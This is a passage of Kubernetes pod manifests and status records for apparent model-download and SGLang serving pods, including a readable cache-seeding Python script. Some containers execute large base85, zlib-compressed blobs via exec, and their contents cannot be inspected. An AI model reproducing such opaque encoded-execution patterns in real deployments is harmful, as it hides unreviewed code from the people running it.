y(i*xg,WpcNkd0.CkW!{_0JCZpkkmynaKAe}DZ;cjPus4WiJr6#-~+{K1Fp^_:1*CI61S#6u4=k~0Bu3q=zO(l.8V(O_r6B8b%R:wV{?WV,ld+8q7rNe!(,io:;ivNs{}K3r{WV4G90u)PNB:,S8M6?hJ8@aq;vfj=9`k=.D?f5%(S*0(o6EQ1u@j`EJ^?KUd{AvSVs@RCz,:%a(X.Od2l.=hoDBxOmaTK:GaCjZ3l/h:q_dP8USq/|-0s2!^iEA@Y9BNL}C-f,uQlN0;XrfkXdi).mN;6r@@T2L(I_5yKOg)7L{foKeMTSVdq8rOT:#szKF-IbxR.:~O:k_3YU!pyl)v#;{.q#7=bG=SNIJ?Qq=WD4C3K9j.Ape~f)tb@Vak2(YH@*Hhw:HQx`,P|0CoeMN6J1ojKQZ!%5YN|t?jeqk?_^EQBjkg9d),6zfoKNIT*Q28oI#Vsnvgkp`g?j(lk.^XB@4{jM`Q5W`a5Bu3=RZZMoF~bMeDb+jQw~Lld;bpJN;_.t83_l2^LGmVqag~nT#zjiJJA0@7|DvAN2+}^uy_o/X6pXX1-**MIEtjl+XZDD:1x;61k@YzuS#9:*(u*)Es6ECmHga4@2pNPQkuxxZSS_Gb.P?_!=Gir/S7HedVR,wm#~.jA8#4boa,#WIXJL,.KE(0G+kOl=gkhnkNs45sT,jln_:BjrxpZ30h/Vlr?!saPrS65{79X=:h6fB9BI95*#IE?wJV~x!G72Wkk/Zr|L6;!RrP;5fq=F'.translate({46:36,44:38,58:60,47:62}))).decode()
      exec(compile(s,'download','exec'))
      main(s)
    - /gangway/volume
    - '{"cache_folder":"caches","folder_suffix":"","format":"Auto","include":[],"mistral_suffix":"-mistral","model":"Qwen/Qwen3-14B","model_folder":"weights/Qwen--Qwen3-14B","revision":"main","task":""}'
    env:
    - name: HF_HUB_OFFLINE
      value: "0"
    - name: NVIDIA_VISIBLE_DEVICES
      value: void
    image: vllm/vllm-openai:v0.36.0
    imagePullPolicy: IfNotPresent
    name: download
    resources:
      limits:
        memory: 8Gi
      requests:
        cpu: 250m
        memory: 512Mi
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: File
    volumeMounts:
    - mountPath: /gangway/volume
      name: gangway-weights
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  nodeName: node-2
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Never
  schedulerName: default-scheduler
  securityContext: {}
  serviceAccount: default
  serviceAccountName: default
  terminationGracePeriodSeconds: 30
  tolerations:
  - effect: NoSchedule
    key: nvidia.com/gpu
    operator: Exists
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - name: gangway-weights
    persistentVolumeClaim:
      claimName: models
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:07Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:07Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:07Z"
    reason: ContainersNotReady
    status: "False"
    type: Ready
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:07Z"
    status: "True"
    type: PodScheduled
  containerStatuses:
  - image: vllm/vllm-openai:v0.36.0
    imageID: vllm/vllm-openai:v0.36.0
    lastState: {}
    name: download
    ready: false
    restartCount: 0
    started: true
    state:
      terminated:
        exitCode: 0
        finishedAt: "2027-01-01T17:38:07Z"
        message: '{"commit": "2222222222222222222222222222222222222222", "bytes":
          9, "total": 9, "complete": true}'
        reason: Completed
        startedAt: null
  hostIP: 127.0.0.1
  phase: Succeeded
  podIP: 10.244.0.22
  podIPs:
  - ip: 10.244.0.22
  qosClass: Burstable
  startTime: "2027-01-01T17:38:07Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: downloading-0
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-01T17:38:09Z"
  generation: 1
  labels:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: downloading-0
    modelserving.volcano.sh/name: downloading
    modelserving.volcano.sh/revision: 544fcd88c8
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 6cffb46c66
  name: downloading-0-server-0-0
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: downloading
    uid: 1db49343-d272-4895-8af7-5858d99bd9eb
  uid: 5438f226-69b5-495e-805c-37051594785b
spec:
  containers:
  - args:
    - --tensor-parallel-size=2
    - --served-model-name=Qwen/Qwen3-8B
    - --port=30000
    - --nnodes=$(GROUP_SIZE)
    - --node-rank=$(WORKER_INDEX)
    - --dist-init-addr=$(ENTRY_ADDRESS):20000
    - --dist-timeout=1800
    - --host=0.0.0.0
    - --enable-cache-report
    - --enable-metrics
    command:
    - sglang
    - serve
    - $(MODEL_PATH)
    env:
    - name: ENTRY_ADDRESS
      value: downloading-0-server-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "0"
    - name: GANGWAY_NODE_NAME
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: spec.nodeName
    - name: MODEL_PATH
      value: /gangway/volume/weights/Qwen--Qwen3-8B/1111111111111111111111111111111111111111
    - name: HF_HUB_OFFLINE
      value: "1"
    - name: HF_MODULES_CACHE
      value: /gangway/scratch/modules
    - name: VLLM_CACHE_ROOT
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/vllm
    - name: SGLANG_DG_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/deep_gemm
    - name: TORCHINDUCTOR_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/inductor
    - name: TRITON_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/triton
    image: lmsysorg/sglang:v1.0.1
    imagePullPolicy: IfNotPresent
    name: sglang
    ports:
    - containerPort: 30000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 30000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 10
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    startupProbe:
      failureThreshold: 360
      httpGet:
        path: /health
        port: 30000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 10
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
    - mountPath: /gangway/volume
      name: gangway-weights
      readOnly: true
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /gangway/scratch
      name: gangway-scratch
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-xsdm6
      readOnly: true
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  initContainers:
  - command:
    - python3
    - -c
    - |-
      import sys, traceback
      try:
          exec(sys.argv.pop(1), {"__name__": "__main__"})
      except Exception:
          traceback.print_exc()
    - |
      """Fills the compile cache of a node with what other nodes have compiled. It only reads their folders.

      The arguments are the folder of the model's caches and the name of the node. The kubelet expands variables in this
      text, so it has no dollar sign.
      """

      import os
      import shutil
      import sys
      import tempfile
      from contextlib import suppress
      from fnmatch import fnmatch
      from pathlib import Path

      # Each node has taken what those before it had, so the latest few have nearly everything.
      SOURCES = 4
      # Larger files are binaries, which are never changed in place. Hard links keep them from filling the volume.
      LARGE_BYTES = 1 << 20
      NOT_COPIED = ("nodes", ".*", "tmp", "tmp.*", "*.tmp", "lock", "locks", "*.lock")


      def entries(folder: Path) -> list[Path]:
          return [path for path in folder.iterdir() if not any(fnmatch(path.name, pattern) for pattern in NOT_COPIED)]


      def state(path: Path) -> object:
          if path.is_dir():
              return {entry.name: state(entry) for entry in entries(path)}
          status = path.stat()
          return status.st_size, status.st_mtime_ns


      class Seed:
          def __init__(self, source: Path, own: Path) -> None:
              self.old_prefix, self.new_prefix = bytes(source) + b"/", bytes(own) + b"/"
              self.own = own

          def add_missing(self, source: Path, target: Path) -> None:
              for entry in entries(source):
                  # Its node may remove an entry meanwhile, and another Pod of this node may add it.
                  with suppress(OSError):
                      if not (target / entry.name).exists():
                          self.add(entry, target / entry.name)
                      elif entry.is_dir():
                          self.add_missing(entry, target / entry.name)

          def add(self, source: Path, target: Path) -> None:
              """An engine must see all of a kernel or nothing, so this leaves out what changes while it is copied."""
              with tempfile.TemporaryDirectory(prefix=".", dir=self.own) as scratch:
                  before = state(source)
                  self.copy(source, Path(scratch, "copy"))
                  if state(source) == before:
                      Path(scratch, "copy").rename(target)

          def copy(self, source: Path, target: Path) -> None:
              if source.is_dir():
                  target.mkdir()
                  for entry in entries(source):
                      self.copy(entry, target / entry.name)
              elif source.suffix in (".json", ".py"):
                  # Triton and vLLM list their files with whole paths.
                  target.write_bytes(source.read_bytes().replace(self.old_prefix, self.new_prefix))
              elif source.stat().st_size < LARGE_BYTES:
                  shutil.copy(source, target)
              else:
                  try:
                      os.link(source, target)
                  except OSError:
                      shutil.copy(source, target)


      def seeded_at(node: Path) -> float:
          try:
              return (node / ".seeded").stat().st_mtime
          except OSError:
              return 0


      def main() -> None:
          caches = Path(sys.argv[1])
          own = caches / "nodes" / sys.argv[2]
          own.mkdir(parents=True, exist_ok=True)
          others = sorted((node for node in own.parent.iterdir() if node != own), key=seeded_at, reverse=True)
          # Pods of Gangway 0.4.0 compile to the folder of the model itself.
          for source in [*others[:SOURCES], caches]:
              with suppress(OSError):
                  Seed(source, own).add_missing(source, own)
          (own / ".seeded").touch()


      if __name__ == "__main__":
          main()
    - /gangway/caches/Qwen--Qwen3-8B
    - $(GANGWAY_NODE_NAME)
    env:
    - name: ENTRY_ADDRESS
      value: downloading-0-server-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "0"
    - name: GANGWAY_NODE_NAME
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: spec.nodeName
    image: lmsysorg/sglang:v1.0.1
    imagePullPolicy: IfNotPresent
    name: gangway-caches
    resources: {}
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-xsdm6
      readOnly: true
  nodeName: node-1
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  serviceAccount: default
  serviceAccountName: default
  terminationGracePeriodSeconds: 30
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
  - name: gangway-weights
    persistentVolumeClaim:
      claimName: models
  - emptyDir: {}
    name: gangway-scratch
  - name: kube-api-access-xsdm6
    projected:
      defaultMode: 420
      sources:
      - serviceAccountToken:
          expirationSeconds: 3607
          path: token
      - configMap:
          items:
          - key: ca.crt
            path: ca.crt
          name: kube-root-ca.crt
      - downwardAPI:
          items:
          - fieldRef:
              apiVersion: v1
              fieldPath: metadata.namespace
            path: namespace
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:10Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:10Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:10Z"
    status: "True"
    type: Ready
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:09Z"
    status: "True"
    type: PodScheduled
  containerStatuses:
  - image: lmsysorg/sglang:v1.0.1
    imageID: lmsysorg/sglang:v1.0.1
    lastState: {}
    name: sglang
    ready: true
    restartCount: 0
    started: true
    state:
      running:
        startedAt: "2027-01-01T17:38:10Z"
  hostIP: 127.0.0.1
  initContainerStatuses:
  - image: lmsysorg/sglang:v1.0.1
    imageID: lmsysorg/sglang:v1.0.1
    lastState: {}
    name: gangway-caches
    ready: true
    restartCount: 0
    started: false
    state:
      terminated:
        exitCode: 0
        finishedAt: "2027-01-01T17:38:10Z"
        reason: Completed
        startedAt: "2027-01-01T17:38:10Z"
  phase: Running
  podIP: 10.244.0.58
  podIPs:
  - ip: 10.244.0.58
  qosClass: BestEffort
  startTime: "2027-01-01T17:38:10Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: downloading-0
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-01T17:38:09Z"
  generation: 1
  labels:
    modelserving.volcano.sh/group-name: downloading-0
    modelserving.volcano.sh/name: downloading
    modelserving.volcano.sh/revision: 544fcd88c8
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 6cffb46c66
  name: downloading-0-server-0-1
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: downloading
    uid: 1db49343-d272-4895-8af7-5858d99bd9eb
  uid: 5b83f0ac-7efd-4b36-a36d-5aeef7e2d9ba
spec:
  containers:
  - args:
    - --tensor-parallel-size=2
    - --served-model-name=Qwen/Qwen3-8B
    - --nnodes=$(GROUP_SIZE)
    - --node-rank=$(WORKER_INDEX)
    - --dist-init-addr=$(ENTRY_ADDRESS):20000
    - --dist-timeout=1800
    - --host=0.0.0.0
    - --enable-cache-report
    - --enable-metrics
    command:
    - sglang
    - serve
    - $(MODEL_PATH)
    env:
    - name: ENTRY_ADDRESS
      value: downloading-0-server-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "1"
    - name: GANGWAY_NODE_NAME
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: spec.nodeName
    - name: MODEL_PATH
      value: /gangway/volume/weights/Qwen--Qwen3-8B/1111111111111111111111111111111111111111
    - name: HF_HUB_OFFLINE
      value: "1"
    - name: HF_MODULES_CACHE
      value: /gangway/scratch/modules
    - name: VLLM_CACHE_ROOT
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/vllm
    - name: SGLANG_DG_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/deep_gemm
    - name: TORCHINDUCTOR_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/inductor
    - name: TRITON_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/triton
    image: lmsysorg/sglang:v1.0.1
    imagePullPolicy: IfNotPresent
    name: sglang
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
    - mountPath: /gangway/volume
      name: gangway-weights
      readOnly: true
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /gangway/scratch
      name: gangway-scratch
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-d6qvl
      readOnly: true
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  initContainers:
  - command:
    - python3
    - -c
    - |-
      import sys, traceback
      try:
          exec(sys.argv.pop(1), {"__name__": "__main__"})
      except Exception:
          traceback.print_exc()
    - |
      """Fills the compile cache of a node with what other nodes have compiled. It only reads their folders.

      The arguments are the folder of the model's caches and the name of the node. The kubelet expands variables in this
      text, so it has no dollar sign.
      """

      import os
      import shutil
      import sys
      import tempfile
      from contextlib import suppress
      from fnmatch import fnmatch
      from pathlib import Path

      # Each node has taken what those before it had, so the latest few have nearly everything.
      SOURCES = 4
      # Larger files are binaries, which are never changed in place. Hard links keep them from filling the volume.
      LARGE_BYTES = 1 << 20
      NOT_COPIED = ("nodes", ".*", "tmp", "tmp.*", "*.tmp", "lock", "locks", "*.lock")


      def entries(folder: Path) -> list[Path]:
          return [path for path in folder.iterdir() if not any(fnmatch(path.name, pattern) for pattern in NOT_COPIED)]


      def state(path: Path) -> object:
          if path.is_dir():
              return {entry.name: state(entry) for entry in entries(path)}
          status = path.stat()
          return status.st_size, status.st_mtime_ns


      class Seed:
          def __init__(self, source: Path, own: Path) -> None:
              self.old_prefix, self.new_prefix = bytes(source) + b"/", bytes(own) + b"/"
              self.own = own

          def add_missing(self, source: Path, target: Path) -> None:
              for entry in entries(source):
                  # Its node may remove an entry meanwhile, and another Pod of this node may add it.
                  with suppress(OSError):
                      if not (target / entry.name).exists():
                          self.add(entry, target / entry.name)
                      elif entry.is_dir():
                          self.add_missing(entry, target / entry.name)

          def add(self, source: Path, target: Path) -> None:
              """An engine must see all of a kernel or nothing, so this leaves out what changes while it is copied."""
              with tempfile.TemporaryDirectory(prefix=".", dir=self.own) as scratch:
                  before = state(source)
                  self.copy(source, Path(scratch, "copy"))
                  if state(source) == before:
                      Path(scratch, "copy").rename(target)

          def copy(self, source: Path, target: Path) -> None:
              if source.is_dir():
                  target.mkdir()
                  for entry in entries(source):
                      self.copy(entry, target / entry.name)
              elif source.suffix in (".json", ".py"):
                  # Triton and vLLM list their files with whole paths.
                  target.write_bytes(source.read_bytes().replace(self.old_prefix, self.new_prefix))
              elif source.stat().st_size < LARGE_BYTES:
                  shutil.copy(source, target)
              else:
                  try:
                      os.link(source, target)
                  except OSError:
                      shutil.copy(source, target)


      def seeded_at(node: Path) -> float:
          try:
              return (node / ".seeded").stat().st_mtime
          except OSError:
              return 0


      def main() -> None:
          caches = Path(sys.argv[1])
          own = caches / "nodes" / sys.argv[2]
          own.mkdir(parents=True, exist_ok=True)
          others = sorted((node for node in own.parent.iterdir() if node != own), key=seeded_at, reverse=True)
          # Pods of Gangway 0.4.0 compile to the folder of the model itself.
          for source in [*others[:SOURCES], caches]:
              with suppress(OSError):
                  Seed(source, own).add_missing(source, own)
          (own / ".seeded").touch()


      if __name__ == "__main__":
          main()
    - /gangway/caches/Qwen--Qwen3-8B
    - $(GANGWAY_NODE_NAME)
    env:
    - name: ENTRY_ADDRESS
      value: downloading-0-server-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "1"
    - name: GANGWAY_NODE_NAME
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: spec.nodeName
    image: lmsysorg/sglang:v1.0.1
    imagePullPolicy: IfNotPresent
    name: gangway-caches
    resources: {}
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-d6qvl
      readOnly: true
  nodeName: node-3
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  serviceAccount: default
  serviceAccountName: default
  terminationGracePeriodSeconds: 30
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
  - name: gangway-weights
    persistentVolumeClaim:
      claimName: models
  - emptyDir: {}
    name: gangway-scratch
  - name: kube-api-access-d6qvl
    projected:
      defaultMode: 420
      sources:
      - serviceAccountToken:
          expirationSeconds: 3607
          path: token
      - configMap:
          items:
          - key: ca.crt
            path: ca.crt
          name: kube-root-ca.crt
      - downwardAPI:
          items:
          - fieldRef:
              apiVersion: v1
              fieldPath: metadata.namespace
            path: namespace
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:10Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:10Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:10Z"
    status: "True"
    type: Ready
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:09Z"
    status: "True"
    type: PodScheduled
  containerStatuses:
  - image: lmsysorg/sglang:v1.0.1
    imageID: lmsysorg/sglang:v1.0.1
    lastState: {}
    name: sglang
    ready: true
    restartCount: 0
    started: true
    state:
      running:
        startedAt: "2027-01-01T17:38:10Z"
  hostIP: 127.0.0.1
  initContainerStatuses:
  - image: lmsysorg/sglang:v1.0.1
    imageID: lmsysorg/sglang:v1.0.1
    lastState: {}
    name: gangway-caches
    ready: true
    restartCount: 0
    started: false
    state:
      terminated:
        exitCode: 0
        finishedAt: "2027-01-01T17:38:10Z"
        reason: Completed
        startedAt: "2027-01-01T17:38:10Z"
  phase: Running
  podIP: 10.244.0.15
  podIPs:
  - ip: 10.244.0.15
  qosClass: BestEffort
  startTime: "2027-01-01T17:38:10Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    linkerd.io/inject: disabled
  creationTimestamp: "2027-01-01T17:38:10Z"
  finalizers:
  - batch.kubernetes.io/job-tracking
  generateName: downloading-weights-7e6496-
  generation: 1
  labels:
    batch.kubernetes.io/controller-uid: e1b954cf-1c0b-4588-9e13-2ef82dc0322d
    batch.kubernetes.io/job-name: downloading-weights-7e6496
    controller-uid: e1b954cf-1c0b-4588-9e13-2ef82dc0322d
    gangway.dev/weights-of: downloading
    job-name: downloading-weights-7e6496
    sidecar.istio.io/inject: "false"
  name: downloading-weights-7e6496-jz55p
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: batch/v1
    blockOwnerDeletion: true
    controller: true
    kind: Job
    name: downloading-weights-7e6496
    uid: e1b954cf-1c0b-4588-9e13-2ef82dc0322d
  uid: b72e8493-447b-4585-a982-bf3250296766
spec:
  affinity:
    podAffinity:
      preferredDuringSchedulingIgnoredDuringExecution:
      - podAffinityTerm:
          labelSelector:
            matchLabels:
              modelserving.volcano.sh/name: downloading
          topologyKey: kubernetes.io/hostname
        weight: 100
  automountServiceAccountToken: false
  containers:
  - command:
    - python3
    - -c
    - |-
      import base64,zlib
      s=zlib.decompress(base64.b85decode('c-pjAXOrVB68`RA!TSlxqtWKAE7xf+=k(@eyHprjHaik%0ZrJs`R_*qrsSP)d4nXN!_ygeMh}GRz6b84R+h+N)W(rt=}9/-i*,B|WDF=*caxh8WU{Xh2AKF:/;5;_z.d3o#ca#:F!ta;WOfJFu9v.bo1MndOR@1B1}6J@a:b2IM`kPt=Ad=D#kZ3KMCwir%:;pKGA%i?/3n4FFjMupUsj)c%%5v3uW=R091LS8d,rgmzL~lCt=~)}H=|VhBf(.U0OIS(8,-X8wA0/ck!,)(*H:ItEbYUj9aNJF?-McuA11Ia8*23RO}o1pnfFH8+c67oUsqs^(pATm/#GB^XjJvyYE|`80cZRGRj/DZ53w51NNp=GdV:P8We@1i%F4ZB{,iz37b1nk!IixC3dxrdOp.Gaa:w3X7SOM(GYewiQd+51TuH_INx-U?)~)@{c0nAo7xA#u#/2qxB%.qeFTkYJ@ZH*}/*RGJlK#c|lf7WpoH63Wn4E.PVU9djeuR},,T}7tU)X7wasFCgsa`Yj8)LL7esj%X#5_j{a4lWSwSeZuf(YnH+e+oP+JaTPidUj}j%1juV2ZNN.Gr5rtTw=`R?RLgoVjUP=fE@~/HaH#u-{lPQTYj!as^ras|9Kg;9KR5w8ah;%Z@1R.gV!|reV^;r=sZ})FtbsKo`-fqgNpJ2WKNE87Aw+0AU2BlU`l``Qi%HGkm-{|H,__py)Pf`pn.XGOM?a-B@pV(qHWAV@{O+7M9F5gR?VC@k8am9NQCZ{0G;=AYBG@WD1zjP51G57~m.O=;r.QbBcUYksV=55Z3oa!AaaJD6MFX|7%)yUKtOBwH:ru3i^zeWz/M#E!Dp8IncZaDX?pB,#Urz(sVS)zU@Kz9db_i9T~I%/KzvM-f;rG1xgnrLMv!RX#HMGf4W}rZK(|cJ.Nm,JQG1{=we_|/(L^w=cXuT4bD3s)4mdCbcyOj4NBN6=?(!uDkUP=CeSt/4N8^S/MrILCP8!35tH1q#-jz{je*)uyMk^uwNwJG3;(g%T%DCa^B/rQHk%)5:sFI)Wo:@goW!~+sCVxA:u;@bZyIV@2M(0g#!_?}GSt?2`h=Tnf7nax@q*@9,UeXNMid;vIp416PAXcW2E-1`@I!!KbmNP+f8TZf(T%TOmh1X_8)0W%m,{0}9HD3Y7%;+*YSyP}9tT!sIrnhQ,f;ox;c=kbvo+oCr_L|6QrGE)1CROd!yEq??0#hY0*{c(b-i?eKrVt51%syBlx`SoY1/qBxr@Z;,T=J.Fgu(4mU;GU`aD}cYbe#m3,0-x,R0YF6Eq!|ZRhSlee=XUW;CzXCvIETa}RB2wV3ktiYaH?G#+9/#IV:C01@P:BhXykznGl%4*5%DyJwwfPC#`Yl!J/4P{A4KS?w3zOcT3ceYs57x+69MQAQX1/61INpdUK9kD^X_B8m*RX);1/3W2SpKnoz+o`)jW:IT);B)RVvZNkC*K;X%}U4GEoLSQ^PXT8k;)9G4}+,^|i,YOoQ(alfQK)J1WG.ZS}7dyWs(A-mVjEkr;W.D3@uE`T5N58l|wrHMd@5-YHqBKbyM0ezt.9Ue+1.O16Un^*%W%n#bm(Jj:sWx,i73-fZu^hqSSE|(bF@n03N{0p41_mU+(l(Q_aTjO%sHJk}%f#d45Rwg7)}M/1_p4CTM(tbcn1iKXA22lylS=wsX7;wm9:nXBW%5oo5F:V_9_?`lNC8Aw%tBR/,u_lgh99t.e)qd?eoJ.jg%qE4k=a0jGF*uE,C,mb2,F(Wg_j)?u)2Vorf0)WFd|mxA~cY)M9dFg8vd%ki~4BgP3rFIaNmvw.R2_:pX5PJzV@fVb~JrOZufVz%n1!45odu8?T|Ni8nA/B5Q(LFKh?YP|K9n_aG4m`^}hh7Y2uV9D{m5;dgpJZv8sM5me1=K.5y9Rf72pmu?yYm_HHqg/aG7,aO|D`n;Epix.6?Z;`DwIJ7(#h29,GT+p=ck2uc)P4%j+CBm0nO^(E^kutk~S:K)tl!^SB6!M@yLd_UbzF;2f;i!.0T9=2bUE54pDw`WbvRCFGOhG!fz,!fk^+-9xV5Th18{_h!s@eVq-?_j%ru?m;0.CY@KyVdS~r;R1+C%X/@8*H3ec@8|;|I_8Vi/{w%Tk!fidIKKdg`C4_;N=brzQZnuVKn+Zw!)?K2S#4kNQ_mo#WG24:@R_lJ/P7^*}3k*d.S3|@k)BWjGPt3l*@qlT`ZX%l(*#Fi.{LEd:B:aSpUVul#?GB-f2TiI%zfJHcGi8ALewaXK4iwbgLD~Q%jVyKJ}#2(!dQCrG.6v0@{!wyB/:=(e/KaIE9Q/^{B^xP-/k`iXw0P{e24lv0;Y6%fTw@,QTn#b:hL7G|o|kX0+B+gw4C3{eI6w3+U!|(lq_#^lNo;6H^Go%Aw2yI^i;vX{s%YWwzY?dx:xV--2._2J8UT=*YMfJuW0c0jG1AG*3zaaE!{}I!0s@hK;ON``_(!NH#siy9dLTC.qsXjoA1,#fIu!Sp:ZGPykos7WE}926eG2iUaR?E=+#N/n99(/NkB0U7Tu2-1OX=-+O-szSH-dc_1!XH}77y.^*~(ChuvlfN@T^L_*UgGjBHvp?QI2hc?ypM_kg%CBp@9V#b1Wg.W_?nG~(I=wbwfX2|ktY^3dtJ*.wnPZw,w?x_QiuR-W#@)`w@KaSqcu3A*7dW8%ege8(@wk{fl!}0w|(09CfFdR=DsMT|RT{!;S5Bj~}df^UuvA^,ptp.T!@0``zaLS|Whi2n_-EG8ZKpNVEu_sP8s/=2S=lL2o)W-~zamcdK6/t_yxLUd:FF0yIEm==jGLtal`AJj1I/kJ}|MX;?*`kxkC!Kt?6.U~+0i7mNRfK?19:A0n7Nn_P#HQ%TBJSk*rbDFjP8?n-9%7{E+={b8pp8nbr!aujxjbToCU6cgU_lnSjKmV-nW9,#vfHSoU1`}/Q_(/TfUex6oiypZ#NMPlpg.wVc6,,E1W=d~PcF6XN5fz~edM^X@Mv*!Gj?x+VXyB5qs6s)!InNtJ.LVpp;M;s,5H^)X)*sGi-u+}/,-{Pe8=n2^p:??O~+zXu(K)|/`cR0Qpj{z261lDHpW*E^WcaTofwvUc0dU#bB6RPT~NvsWszR}NX@rAY(U`ysk4qLHF3)wp?JY,5AK/7SfRL9^!/Nh26C1(=if~hz=,vAiR3jy!G^s!h8*2:Op+Zvv{-7pZA2_1n}!xMU?%OfbYd}9s^bo3)3G}jgh6p4?RMIlwc@=nm=L0eCl(.tRDuy!rnJ,gyK),r-rT-ZoZTz0jVNs,dAc~s@GOWX,*}!lM)V:GHs@a2cW3G~Ygk?939*Jwm4;MaL8p+Gn+:mvy14t-)th^?7mCS`AeTPV7G~|ET=PTJKPbqgA21k@Cc@zrYKgQO#/fa5SVHtjIrGr-`{S{t,B}s%B_3v,{,6,8LOhzOW:iO~(5dl0Vc2Rv!yqixr7#;?eY#+^BPeDe1af:Y4IkZNyQZ%ZF(IyV.TPMU?uD{U#/FSGUuByFiXlXuty5z?wS}/,Dr*FfP|*